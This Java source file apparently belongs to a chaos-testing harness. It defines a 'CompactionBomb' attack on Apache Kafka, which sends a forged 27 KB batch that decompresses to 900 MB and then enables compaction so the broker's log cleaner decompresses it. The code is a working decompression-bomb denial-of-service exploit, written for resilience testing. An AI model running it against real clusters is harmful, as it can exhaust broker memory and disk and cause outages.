package io.barnabas.chaos.attack;

import java.io.IOException;
import java.time.Duration;
import java.util.List;
import java.util.Map;
import org.apache.kafka.clients.consumer.ConsumerConfig;
import org.apache.kafka.clients.consumer.ConsumerRecords;
import org.apache.kafka.clients.consumer.KafkaConsumer;
import org.apache.kafka.common.KafkaException;
import org.apache.kafka.common.TopicPartition;
import org.apache.kafka.common.config.TopicConfig;
import org.apache.kafka.common.record.internal.CompressionType;
import org.apache.kafka.common.serialization.ByteArrayDeserializer;

/**
 * An attack with a small batch that a node accepts without decompressing it, and that the log cleaner decompresses
 * later.
 */
record CompactionBomb() implements Attack {

    private static final String TOPIC = "attack-bomb";
    private static final int UNPACKED = 900_000_000;
    private static final int ANSWER_MS = 10_000;
    private static final Duration CLEANING = Duration.ofSeconds(30);
    private static final Duration BETWEEN = Duration.ofMillis(500);

    @Override
    public String does() {
        return "a topic is compacted while it contains a batch of 27 KB that decompresses to 900 MB";
    }

    @Override
    public Effect run(Target target) throws IOException, InterruptedException {
        int leader = target.makeTopic(
                        TOPIC,
                        1,
                        Map.of(
                                TopicConfig.SEGMENT_MS_CONFIG,
                                "1000",
                                TopicConfig.MIN_CLEANABLE_DIRTY_RATIO_CONFIG,
                                "0.01"))
                .getFirst();
        try (Wire wire = new Wire(target.kafka(leader))) {
            wire.connect();
            wire.answerWithin(ANSWER_MS);
            Produce.Answer bomb = send(wire, Forgery.zeros("bomb", UNPACKED, System.currentTimeMillis()));
            long superseded = send(wire, small()).offset();
            target.setConfig(TOPIC, Map.of(TopicConfig.CLEANUP_POLICY_CONFIG, TopicConfig.CLEANUP_POLICY_COMPACT));
            boolean cleaned = awaitCleaning(target, wire, superseded);
            return Effect.seen("the batch: " + bomb.error() + "; "
                    + (cleaned ? "the topic was cleaned" : "not cleaned after " + CLEANING.toSeconds() + " s"));
        }
    }

    /** Produces records, so that segments roll, until compaction has removed the superseded record. */
    private static boolean awaitCleaning(Target target, Wire wire, long superseded) throws IOException {
        Map<String, Object> config = Map.of(ConsumerConfig.BOOTSTRAP_SERVERS_CONFIG, target.bootstrap());
        TopicPartition partition = new TopicPartition(TOPIC, 0);
        try (KafkaConsumer<byte[], byte[]> consumer =
                new KafkaConsumer<>(config, new ByteArrayDeserializer(), new ByteArrayDeserializer())) {
            consumer.assign(List.of(partition));
            long deadline = System.nanoTime() + CLEANING.toNanos();
            while (System.nanoTime() - deadline < 0) {
                send(wire, small());
                Pause.of(BETWEEN);
                // Reading from the beginning would make the consumer decompress the large batch itself.
                consumer.seek(partition, superseded);
                ConsumerRecords<byte[], byte[]> found = consumer.poll(BETWEEN);
                if (!found.isEmpty() && found.iterator().next().offset() > superseded) {
                    return true;
                }
            }
        } catch (KafkaException e) {
            throw new IOException("the topic cannot be read: " + e.getMessage(), e);
        }
        return false;
    }

    private static Forgery small() throws IOException {
        return Forgery.honest(CompressionType.NONE, 1, System.currentTimeMillis());
    }

    private static Produce.Answer send(Wire wire, Forgery forgery) throws IOException {
        wire.send(Produce.frame(TOPIC, 0, forgery.batch()));
        return Produce.answer(wire);
    }
}
